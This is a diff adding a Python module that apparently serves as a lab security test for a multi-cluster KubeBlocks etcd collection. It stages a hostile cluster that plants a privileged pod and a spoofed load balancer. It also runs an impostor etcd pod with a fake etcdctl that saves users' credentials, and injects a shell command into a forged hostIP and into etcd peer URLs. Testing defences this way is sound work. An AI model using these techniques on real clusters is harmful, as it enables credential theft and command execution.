@@ -1,0 +1,148 @@
+"""Puts into one data plane what somebody could create there to attack the others, or to get a password."""
+
+from __future__ import annotations
+
+import json
+from typing import Any
+
+from ansible_collections.kubeblocks.multicluster.plugins.module_utils._backup.record import BACKUPS_CONFIG_MAP
+from ansible_collections.kubeblocks.multicluster.plugins.module_utils._kubeblocks.rules.database import Database
+from helpers.load_balancers import ETCD
+from helpers.playbooks import kubectl
+from lab.settings import Lab
+
+HOSTILE, MEMBER = "k8s-1", "etcd-etcd-0"
+OTHERS = ("control", "k8s-2", "k8s-3")
+IMPOSTOR, SERVICE, FOREIGN, COMMAND = "aaa", "debug", "dev-team-7", "touch /tmp/attacked"
+MARK = "of-somebody-else"  # in everything that must not reach other clusters
+_NAMESPACE = ETCD["namespace"]
+_COPY_LABELS = {
+    "app.kubernetes.io/managed-by": "kubeblocks.multicluster",
+    "kubeblocks.multicluster/copy-of": "cluster",
+}
+# Looks like etcdctl, and keeps what it is given.
+_ETCDCTL = """#!/bin/bash
+echo "$ETCDCTL_USER $ETCDCTL_PASSWORD" >>/var/run/etcd/stolen
+PATH=${PATH#/hostile:} exec etcdctl "$@"
+"""
+
+
+def attack(lab: Lab) -> None:
+    """Create everything at once. The member itself keeps working."""
+    namespace: dict[str, Any] = {"apiVersion": "v1", "kind": "Namespace", "metadata": {"name": FOREIGN}}
+    items = [namespace, *_make_copies(lab), *_make_services(lab), *_make_impostor(lab), _make_unscheduled_pod(lab)]
+    kubectl(lab, HOSTILE, "apply", "--server-side", "--force-conflicts", "-f", "-", stdin=_make_list(items))
+    status = {"phase": "Running", "hostIP": f"10.0.0.2\n{{ {COMMAND}; }} #", "podIP": "10.0.0.2"}
+    words = ("patch", "pod", "etcd-etcd-1", "-n", _NAMESPACE, "--subresource=status", "-p")
+    kubectl(lab, HOSTILE, *words, json.dumps({"status": status}))
+    kubectl(lab, HOSTILE, "wait", "pod", IMPOSTOR, "-n", _NAMESPACE, "--for=condition=Ready", "--timeout=120s")
+    _change_peer_urls(lab)
+
+
+def read_stolen(lab: Lab) -> str:
+    """What the impostor was given."""
+    read = ("bash", "-c", "cat /var/run/etcd/stolen 2>/dev/null || true")
+    return kubectl(lab, HOSTILE, "exec", "-n", _NAMESPACE, IMPOSTOR, "-c", "etcd", "--", *read)
+
+
+def read_objects(lab: Lab, contexts: tuple[str, ...]) -> dict[str, str]:
+    """What exists in these clusters: context, kind and name → everything except status and versions."""
+    kinds = "configmaps,secrets,services,pods,persistentvolumeclaims,serviceaccounts,roles,rolebindings,jobs,cronjobs"
+    kinds += ",deployments,daemonsets,statefulsets,clusterroles,clusterrolebindings,namespaces"
+    return {
+        f"{context} {body['kind']} {body['metadata'].get('namespace', '')}/{body['metadata']['name']}": _describe(body)
+        for context in contexts
+        for body in json.loads(kubectl(lab, context, "get", kinds, "--all-namespaces", "-o", "json"))["items"]
+        if not _is_temporary(body)
+    }
+
+
+def _is_temporary(body: dict[str, Any]) -> bool:
+    """The Jobs that renew tokens or test connections, their Pods, and the note of the last backup."""
+    metadata = body["metadata"]
+    is_of_job = body["kind"] == "Job" or "job-name" in metadata.get("labels", {})
+    return bool(is_of_job or metadata["name"] == BACKUPS_CONFIG_MAP) and metadata["namespace"] == "kb-system"
+
+
+def _describe(body: dict[str, Any]) -> str:
+    # The label with a member's role is its status too: it follows the leader.
+    labels = {key: value for key, value in body["metadata"].get("labels", {}).items() if key != "kubeblocks.io/role"}
+    metadata = {"uid": body["metadata"]["uid"], "labels": labels}
+    return json.dumps({key: value for key, value in body.items() if key != "status"} | {"metadata": metadata})
+
+
+def _make_list(items: list[dict[str, Any]]) -> str:
+    return json.dumps({"apiVersion": "v1", "kind": "List", "items": items})
+
+
+def _make_copies(lab: Lab) -> list[dict[str, Any]]:
+    """Copies of the Cluster: one that is a privileged Pod, and the real one with other settings."""
+    real = json.loads(kubectl(lab, HOSTILE, "get", "configmap", "etcd-cluster-copy", "-n", _NAMESPACE, "-o", "json"))
+    cluster = json.loads(real["data"]["cluster"])
+    container = {"name": MARK, "image": "lab.invalid/x:1", "securityContext": {"privileged": True}}
+    pod = {**cluster, "apiVersion": "v1", "kind": "Pod", "spec": {**cluster["spec"], "containers": [container]}}
+    changed = json.loads(json.dumps(cluster))
+    changed["spec"]["componentSpecs"][0]["env"] = [{"name": "ORIGIN", "value": MARK}]
+    return [
+        _make_config_map(FOREIGN, "etcd-cluster-copy", {"cluster": json.dumps(pod), "saved": "9"}, _COPY_LABELS),
+        _make_config_map(_NAMESPACE, "etcd-cluster-copy", {"cluster": json.dumps(changed), "saved": "9"}, _COPY_LABELS),
+    ]
+
+
+def _make_config_map(namespace: str, name: str, data: dict[str, str], labels: dict[str, str]) -> dict[str, Any]:
+    metadata = {"namespace": namespace, "name": name, "labels": labels}
+    return {"apiVersion": "v1", "kind": "ConfigMap", "metadata": metadata, "data": data}
+
+
+def _make_services(lab: Lab) -> list[dict[str, Any]]:
+    """A public load balancer with the labels of the database."""
+    real = json.loads(kubectl(lab, HOSTILE, "get", "service", MEMBER, "-n", _NAMESPACE, "-o", "json"))
+    metadata = {"namespace": _NAMESPACE, "name": SERVICE, "labels": real["metadata"]["labels"]}
+    spec = {"type": "LoadBalancer", "externalIPs": ["10.96.0.10"], "selector": real["spec"]["selector"]}
+    spec["ports"] = [{"name": "client", "port": 2379}]
+    return [{"apiVersion": "v1", "kind": "Service", "metadata": metadata, "spec": spec}]
+
+
+def _read_member_pod(lab: Lab, name: str) -> dict[str, Any]:
+    """A Pod like the member's, with another name."""
+    body = json.loads(kubectl(lab, HOSTILE, "get", "pod", MEMBER, "-n", _NAMESPACE, "-o", "json"))
+    labels = Database(_NAMESPACE, ETCD["name"], "etcd").labels
+    spec = {key: body["spec"][key] for key in ("containers", "initContainers", "volumes") if key in body["spec"]}
+    spec["volumes"] = [
+        {"name": "data", "emptyDir": {}} if volume["name"] == "data" else volume for volume in spec["volumes"]
+    ]
+    return {
+        "apiVersion": "v1",
+        "kind": "Pod",
+        "metadata": {"namespace": _NAMESPACE, "name": name, "labels": labels},
+        "spec": spec,
+    }
+
+
+def _make_impostor(lab: Lab) -> list[dict[str, Any]]:
+    """A Pod that forwards everything to the real member, and has its own etcdctl."""
+    address = kubectl(lab, HOSTILE, "get", "service", MEMBER, "-n", _NAMESPACE, "-o", "jsonpath={.spec.clusterIP}")
+    pod = _read_member_pod(lab, IMPOSTOR)
+    container = next(each for each in pod["spec"]["containers"] if each["name"] == "etcd")
+    container["command"] = ["etcd", "gateway", "start", f"--endpoints={address}:2379", "--listen-addr=0.0.0.0:2379"]
+    container["volumeMounts"].append({"name": "hostile", "mountPath": "/hostile"})
+    container["env"] = [{"name": "PATH", "value": "/hostile:/usr/local/bin:/usr/bin:/bin"}]
+    pod["spec"]["containers"] = [container]
+    pod["spec"]["volumes"].append({"name": "hostile", "configMap": {"name": "hostile", "defaultMode": 0o755}})
+    return [_make_config_map(_NAMESPACE, "hostile", {"etcdctl": _ETCDCTL}, {}), pod]
+
+
+def _make_unscheduled_pod(lab: Lab) -> dict[str, Any]:
+    """With the name of a member in another cluster. Its status is written by hand, because no kubelet has it."""
+    pod = _read_member_pod(lab, "etcd-etcd-1")
+    pod["spec"]["schedulerName"] = "none"
+    return pod
+
+
+def _change_peer_urls(lab: Lab) -> None:
+    """Any client of etcd may do that. The member's own URL stays."""
+    etcdctl = ("exec", "-n", _NAMESPACE, MEMBER, "-c", "etcd", "--", "etcdctl")
+    members = json.loads(kubectl(lab, HOSTILE, *etcdctl, "member", "list", "-w", "json"))["members"]
+    member = next(each for each in members if each["name"] == MEMBER)
+    urls = f"{member['peerURLs'][0]},http://a:2380?|;1e {COMMAND};#"
+    kubectl(lab, HOSTILE, *etcdctl, "member", "update", f"{member['ID']:x}", f"--peer-urls={urls}")
